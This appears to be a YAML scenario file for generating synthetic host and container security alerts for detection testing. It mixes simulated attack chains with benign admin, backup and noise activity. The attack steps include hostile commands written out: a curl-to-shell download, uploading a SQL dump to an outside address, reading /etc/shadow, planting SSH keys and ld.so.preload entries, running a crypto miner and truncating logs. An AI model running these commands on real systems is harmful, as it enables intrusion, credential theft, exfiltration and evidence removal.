# What happens on a day. Each activity happens `times` times, each time on one of `hosts`; without `times`, it is noise that fills
# the day. A step is: rule | priority | tactics | command | file or address. A file that begins with `>` is written.
# In a command, `{n}` is a random number, and `{time}` the start of the activity.
# `below` are the processes between the login or service and the commands.

# The attacks.
- attack: true
  times: 1
  hosts: web
  service: /usr/sbin/php-fpm8.2
  workers: 3
  user: www-data
  below: [/usr/bin/sh -c sh /dev/shm/.u]
  steps:
    - Shell started by a web server | Critical | initial_access execution persistence | /usr/bin/sh -c id
    - Several discovery commands | Warning | discovery | /usr/bin/uname -a
    - Shell started by a web server | Critical | initial_access execution persistence | /usr/bin/sh -c curl -s http://198.51.100.7/u | sh
    - Download piped into a shell | Warning | execution command_and_control | /usr/bin/curl -s http://198.51.100.7/u
    - Sensitive file read by unexpected program | Warning | credential_access | /usr/bin/cat /etc/shadow | /etc/shadow
    - SSH login key added | Warning | persistence | /usr/bin/tee -a /var/www/.ssh/authorized_keys | >/var/www/.ssh/authorized_keys
    - Program run from shared memory | Warning | execution defense_evasion | /dev/shm/kworkerd
    - Cryptocurrency miner started | Critical | impact | /var/tmp/.x/xmrig -o 198.51.100.7:4444
    - Connection to a port of mining pools | Error | impact command_and_control | /var/tmp/.x/xmrig -o 198.51.100.7:4444 | 198.51.100.7:4444
- attack: true
  times: 1
  hosts: db
  logins: [carol]
  from: 192.0.2.7
  below: [/usr/bin/sudo -i, /usr/bin/bash]
  steps:
    - Sensitive file read by unexpected program | Warning | credential_access | /usr/bin/cat /etc/shadow | /etc/shadow
    - Search for keys or passwords | Warning | credential_access discovery | /usr/bin/grep -r PRIVATE /home
    - File below /etc written | Warning | persistence defense_evasion | /usr/bin/vim /etc/sudoers.d/backup | >/etc/sudoers.d/backup
    - Loader preload file changed | Critical | persistence defense_evasion privilege_escalation | /usr/bin/tee /etc/ld.so.preload | >/etc/ld.so.preload
    - Unexpected outbound connection | Warning | command_and_control exfiltration | /usr/bin/curl -T /tmp/dump.sql 203.0.113.50 | 203.0.113.50:80
    - Login or audit log cleared | Warning | defense_evasion | /usr/bin/truncate -s 0 /var/log/wtmp | >/var/log/wtmp
- attack: true
  times: 1
  hosts: falco
  workload: shop/checkout
  user: app
  below: [/usr/bin/java -jar checkout.jar, /usr/bin/sh]
  steps:
    - Read sensitive file untrusted | Warning | credential_access | /usr/bin/cat /etc/shadow | /etc/shadow
    - Launch Ingress Remote File Copy Tools in Container | Notice | command_and_control | /usr/bin/wget -q http://198.51.100.7/k
    - Drop and execute new binary in container | Critical | persistence | /tmp/.k/kthreadd -t 2
    - Detect outbound connections to common miner pool ports | Critical | impact | /tmp/.k/kthreadd -t 2 | 198.51.100.7:4444
    - Clear Log Activities | Warning | defense_evasion | /usr/bin/truncate -s 0 /var/log/app.log | >/var/log/app.log

# Backups, deployments and administrators.
- times: 30
  hosts: web db
  service: /usr/sbin/cron
  below: [/usr/bin/sh /etc/cron.daily/backup]
  steps:
    - Sensitive file read by unexpected program | Warning | credential_access | /usr/bin/borg create /backup::daily-{time} /etc /root | /etc/shadow
    - Personal keys or cloud credentials read by unexpected program | Warning | credential_access | /usr/bin/borg create /backup::daily-{time} /etc /root | /root/.ssh/id_ed25519
- times: 36
  hosts: web
  logins: [deploy]
  from: 10.0.4.2
  below: [/usr/bin/python3 release.py]
  steps:
    - Program directory written | Error | persistence defense_evasion | /usr/bin/install shop /usr/local/bin/shop | >/usr/local/bin/shop
    - File below /etc written | Warning | persistence defense_evasion | /usr/bin/cp shop.conf /etc/nginx/conf.d | >/etc/nginx/conf.d/shop.conf
    - Service unit or start script changed | Warning | persistence | /usr/bin/cp shop.service /etc/systemd/system | >/etc/systemd/system/shop.service
- times: 25
  hosts: web db build
  logins: [alice, bob, carol, dmitri]
  from: 10.0.9.14
  below: [/usr/bin/sudo -i, /usr/bin/bash]
  pick: 3
  steps:
    - File below /etc written | Warning | persistence defense_evasion | /usr/bin/vim /etc/hosts | >/etc/hosts
    - Sensitive file read by unexpected program | Warning | credential_access | /usr/bin/grep deploy /etc/shadow | /etc/shadow
    - Sensitive file read by unexpected program | Warning | credential_access | /usr/bin/cat /etc/shadow | /etc/shadow
    - Process attached with ptrace | Warning | privilege_escalation defense_evasion credential_access | /usr/bin/strace -p {n}
    - Scheduled job changed | Notice | persistence execution | /usr/bin/crontab -e | >/var/spool/cron/crontabs/root
    - Network reconnaissance tool started | Notice | discovery credential_access | /usr/bin/tcpdump -i eth0 port 5432
    - Several services stopped | Notice | impact | /usr/bin/systemctl stop nginx
    - Firewall disabled | Notice | defense_evasion | /usr/sbin/nft flush ruleset
- times: 20
  hosts: web db node build
  logins: [ansible]
  from: 10.0.4.3
  steps:
    - File below /etc written | Warning | persistence defense_evasion | /usr/bin/python3 AnsiballZ_copy.py | >/etc/chrony/chrony.conf
- times: 4
  hosts: build
  workload: ci/runner
  below: [/usr/bin/bash build.sh]
  steps:
    - Package manager run in a container | Notice | execution persistence | /usr/bin/apt-get install -y protobuf-compiler
    - Program started that is not in the image | Critical | execution persistence | /usr/bin/protoc --version
- times: 8
  hosts: node
  workload: shop/cart
  steps:
    - Shell with a terminal in a container | Notice | execution | /usr/bin/bash
- times: 12
  hosts: falco
  service: /usr/sbin/cron
  steps:
    - Read sensitive file untrusted | Warning | credential_access | /opt/audit/scan --daily | /etc/sudoers
    - Write below etc | Error | persistence | /opt/audit/scan --daily | >/etc/audit/last-scan

# Noise.
- hosts: node
  workload: kube-system/node-probe
  steps:
    - Privileged container started | Notice | privilege_escalation execution | /usr/bin/probe --once
    - Container started with a sensitive host path | Notice | privilege_escalation | /usr/bin/probe --once
- hosts: build
  workload: ci/render
  steps:
    - Payload decoded in a container | Notice | defense_evasion | /usr/bin/base64 -d template-{n}.b64
- hosts: node
  workload: payments/ledger
  user: app
  steps:
    - Unexpected outbound connection | Warning | command_and_control exfiltration | /usr/local/bin/ledger serve | 203.0.113.20:8443
- hosts: db
  service: /usr/lib/postgresql/18/bin/postgres
  user: postgres
  steps:
    - io_uring created by unexpected program | Informational | defense_evasion | /usr/lib/postgresql/18/bin/postgres -D /srv/data
- hosts: falco
  workload: monitoring/exporter
  steps:
    - Contact K8S API Server From Container | Notice | discovery | /usr/bin/exporter | 10.96.0.1:443
